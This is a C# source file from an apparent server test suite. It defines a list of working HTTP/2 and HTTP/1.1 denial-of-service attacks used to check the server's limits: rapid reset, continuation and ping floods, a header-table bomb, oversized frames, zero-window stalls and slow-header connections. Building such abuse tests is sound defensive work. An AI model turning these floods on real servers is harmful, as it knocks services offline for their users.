using System.Net.Sockets;
using System.Text;

namespace Vectron.PlacementDriver.Testing.Abuse;

/// <summary>
/// An HTTP abuse pattern for testing the server's limits. The attack runs until <paramref name="RunAsync"/> completes
/// or the server closes the connection.
/// </summary>
/// <param name="Name">The name shown in test output.</param>
/// <param name="ListenerKind">The listener that it targets: grpc or http.</param>
/// <param name="RunAsync">Runs the attack once. It may be cancelled at any time.</param>
public sealed record Attack(string Name, string ListenerKind, Func<Uri, CancellationToken, Task> RunAsync)
{
    private const byte EndStream = 0x1;
    private const byte EndHeaders = 0x4;

    private static readonly byte[] Call = RawHttp2.CallHeaders("ListWorkers");

    /// <summary>All attacks.</summary>
    public static IReadOnlyList<Attack> All { get; } =
    [
        Frames("rapid reset", 20_000, (connection, i) =>
        {
            connection.Frame(FrameType.Headers, EndHeaders, Stream(i), Call);
            connection.Frame(FrameType.ResetStream, 0, Stream(i), [0, 0, 0, 8]);
        }),
        Frames("reset by the server", 20_000, (connection, i) =>
        {
            connection.Frame(FrameType.Headers, EndHeaders, Stream(i), Call);
            connection.Frame(FrameType.WindowUpdate, 0, Stream(i), [0, 0, 0, 0]);
        }),
        Frames("continuation flood", 50_000, (connection, i) => connection.Frame(
            i == 0 ? FrameType.Headers : FrameType.Continuation, 0, 1, i == 0 ? Call : RawHttp2.Field($"x-{i}", "y"))),
        Frames("empty continuations", 100_000, (connection, i) => connection.Frame(
            i == 0 ? FrameType.Headers : FrameType.Continuation, 0, 1, i == 0 ? Call : [])),
        Frames("ping flood", 200_000, (connection, i) => connection.Frame(FrameType.Ping, 0, 0, BitConverter.GetBytes((long)i))),
        Frames("settings flood", 100_000, (connection, i) => connection.Frame(
            FrameType.Settings, 0, 0, [0, 4, 0, 0, 0xff, (byte)i, 0, 1, 0, 0, 0x10, (byte)i])),
        Frames("priority flood", 200_000, (connection, i) => connection.Frame(FrameType.Priority, 0, Stream(i), [0, 0, 0, 0, 16])),
        Frames("window updates", 200_000, (connection, _) => connection.Frame(FrameType.WindowUpdate, 0, 0, [0, 0, 0, 1])),
        Frames("empty data", 200_000, (connection, i) =>
        {
            if (i == 0)
            {
                connection.Frame(FrameType.Headers, EndHeaders, 1, Call);
            }

            connection.Frame(FrameType.Data, 0, 1, []);
        }),
        Frames("large headers", 100, (connection, i) => connection.Frame(
            i == 0 ? FrameType.Headers : FrameType.Continuation, 0, 1, RawHttp2.Field($"x-{i}", new string('y', 16_000)))),
        Frames("header table bomb", 2_000, (connection, i) => connection.Frame(
            FrameType.Headers,
            EndHeaders | EndStream,
            Stream(i),
            [.. i == 0 ? RawHttp2.IndexedField("x", new string('y', 3_900)) : [], .. Enumerable.Repeat((byte)0xbe, 10_000)])),
        Frames("frame larger than allowed", 1, (connection, _) => connection.Frame(
            FrameType.Headers, EndHeaders, 1, new byte[1 << 20], declaredLength: (1 << 24) - 1)),
        Frames("message larger than allowed", 2_000, (connection, i) =>
        {
            if (i == 0)
            {
                connection.Frame(FrameType.Headers, EndHeaders, 1, Call);
                connection.Frame(FrameType.Data, 0, 1, [0, 0x7f, 0xff, 0xff, 0xff]);
            }

            connection.Frame(FrameType.Data, 0, 1, new byte[16_000]);
        }),
        new("unread responses", "grpc", async (server, cancellationToken) =>
        {
            // Set SETTINGS_INITIAL_WINDOW_SIZE to 0, so that the server cannot send any response data.
            await using var connection = await RawHttp2.ConnectAsync(server, cancellationToken, 0, 4, 0, 0, 0, 0).ConfigureAwait(false);
            for (var i = 0; i < 10_000; i++)
            {
                connection.Frame(FrameType.Headers, EndHeaders, Stream(i), Call);
                connection.Frame(FrameType.Data, EndStream, Stream(i), [0, 0, 0, 0, 0]);
                await connection.FlushWhenLargeAsync(cancellationToken).ConfigureAwait(false);
            }

            await connection.FlushAsync(cancellationToken).ConfigureAwait(false);
            await Task.Delay(Timeout.Infinite, cancellationToken).ConfigureAwait(false);
        }),
        Slow("slow headers", "grpc", async (server, cancellationToken) =>
        {
            var connection = await RawHttp2.ConnectAsync(server, cancellationToken).ConfigureAwait(false);
            connection.Frame(FrameType.Headers, 0, 1, Call);
            await connection.FlushAsync(cancellationToken).ConfigureAwait(false);
            return connection;
        }),
        Slow("slow headers of HTTP/1.1", "http", async (server, cancellationToken) =>
        {
            var stream = await ConnectAsync(server, cancellationToken).ConfigureAwait(false);
            await stream.WriteAsync(Encoding.ASCII.GetBytes("GET /readyz HTTP/1.1\r\nHost: localhost\r\nX-Slow: "), cancellationToken).ConfigureAwait(false);
            return stream;
        }),
        new("large headers of HTTP/1.1", "http", async (server, cancellationToken) =>
        {
            await using var stream = await ConnectAsync(server, cancellationToken).ConfigureAwait(false);
            await stream.WriteAsync(Encoding.ASCII.GetBytes("GET /readyz HTTP/1.1\r\nHost: localhost\r\n"), cancellationToken).ConfigureAwait(false);
            for (var i = 0; i < 1_000; i++)
            {
                await stream.WriteAsync(Encoding.ASCII.GetBytes($"X-{i}: {new string('y', 8_000)}\r\n"), cancellationToken).ConfigureAwait(false);
            }
        }),
    ];

    /// <summary>
    /// Runs the attack once, for at most <paramref name="limit"/>. It is not an error if the server closes the
    /// connection.
    /// </summary>
    public async Task TryAsync(Uri server, TimeSpan limit)
    {
        using var timeout = new CancellationTokenSource(limit);
        try
        {
            await RunAsync(server, timeout.Token).ConfigureAwait(false);
        }
        catch (Exception exception) when (exception is IOException or SocketException or OperationCanceledException)
        {
            // The server closed the connection, or the time ran out.
        }
    }

    /// <inheritdoc/>
    public override string ToString() => Name;

    private static int Stream(int i) => (2 * i) + 1;

    private static Attack Frames(string name, int count, Action<RawHttp2, int> add) => new(name, "grpc", async (server, cancellationToken) =>
    {
        await using var connection = await RawHttp2.ConnectAsync(server, cancellationToken).ConfigureAwait(false);
        for (var i = 0; i < count; i++)
        {
            add(connection, i);
            await connection.FlushWhenLargeAsync(cancellationToken).ConfigureAwait(false);
        }

        await connection.FlushAsync(cancellationToken).ConfigureAwait(false);
    });

    private static Attack Slow(string name, string listenerKind, Func<Uri, CancellationToken, Task<IAsyncDisposable>> open) =>
        new(name, listenerKind, async (server, cancellationToken) =>
        {
            var connections = new List<IAsyncDisposable>();
            try
            {
                for (var i = 0; i < 200; i++)
                {
                    connections.Add(await open(server, cancellationToken).ConfigureAwait(false));
                }

                await Task.Delay(Timeout.Infinite, cancellationToken).ConfigureAwait(false);
            }
            finally
            {
                foreach (var connection in connections)
                {
                    await connection.DisposeAsync().ConfigureAwait(false);
                }
            }
        });

    private static async Task<NetworkStream> ConnectAsync(Uri server, CancellationToken cancellationToken)
    {
        var socket = new Socket(SocketType.Stream, ProtocolType.Tcp) { NoDelay = true };
        await socket.ConnectAsync(server.Host, server.Port, cancellationToken).ConfigureAwait(false);
        return new NetworkStream(socket, ownsSocket: true);
    }
}
